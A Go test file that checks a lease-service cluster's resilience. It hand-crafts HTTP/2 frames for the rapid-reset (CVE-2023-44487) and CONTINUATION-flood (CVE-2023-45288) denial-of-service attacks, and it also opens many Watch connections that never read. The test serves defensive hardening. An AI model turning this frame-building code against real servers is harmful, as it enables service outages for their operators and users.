package hostile

import (
	"encoding/binary"
	"io"
	"net"
	"sync"
	"testing"
	"time"
)

// Kinds and flags of HTTP/2 frames.
const (
	h2Headers      = 1
	h2Reset        = 3
	h2Settings     = 4
	h2Continuation = 9

	h2EndStream  = 1
	h2EndHeaders = 4
)

func frame(kind, flags byte, stream uint32, payload []byte) []byte {
	n := len(payload)
	b := []byte{byte(n >> 16), byte(n >> 8), byte(n), kind, flags}
	return append(binary.BigEndian.AppendUint32(b, stream), payload...)
}

// request is the headers of a call of Status.
func request() []byte {
	path := "/raftlease.v1.ClusterService/Status"
	b := append([]byte{0x83, 0x86, 0x04, byte(len(path))}, path...) // POST, http, :path
	return append(b, 0x01, 1, 'x')                                  // :authority
}

// Requests that are reset as soon as they are sent (CVE-2023-44487), and headers that go on for
// ever (CVE-2023-45288), size of each.
func frames(t testing.TB, _ *cluster, to *node, size int) {
	var wg sync.WaitGroup
	send := func(next func(i int) []byte) {
		conn, err := net.DialTimeout("tcp", to.addr, patience)
		if err != nil {
			t.Fatal(err)
		}
		_ = conn.SetDeadline(time.Now().Add(patience))
		wg.Go(func() { _, _ = io.Copy(io.Discard, conn) })
		wg.Go(func() {
			defer conn.Close()
			_, err := conn.Write(append([]byte("PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"), frame(h2Settings, 0, 0, nil)...))
			for i := 0; err == nil && i < size; i++ {
				_, err = conn.Write(next(i))
			}
		})
	}
	for range 4 {
		send(func(i int) []byte {
			stream := uint32(2*i + 1)
			return append(frame(h2Headers, h2EndHeaders|h2EndStream, stream, request()), frame(h2Reset, 0, stream, []byte{0, 0, 0, 8})...)
		})
		send(func(i int) []byte {
			if i == 0 {
				return frame(h2Headers, h2EndStream, 1, request())
			}
			return frame(h2Continuation, 0, 1, append([]byte{0x00, 1, 'a', 100}, make([]byte, 100)...))
		})
	}
	wg.Wait()
}

// Many want to hear of everything, and read nothing.
func watchers(t testing.TB, c *cluster, to *node, size int) {
	for range size {
		conn, err := net.DialTimeout("tcp", to.addr, patience)
		if err != nil {
			t.Fatal(err)
		}
		defer conn.Close()
		_, _ = io.WriteString(conn, "POST /raftlease.v1.LeaseService/Watch HTTP/1.1\r\nHost: x\r\n"+
			"Content-Type: application/connect+json\r\nContent-Length: 7\r\n\r\n\x00\x00\x00\x00\x02{}")
	}
	hoard(t, c, to, 20) // which they would hear of
}
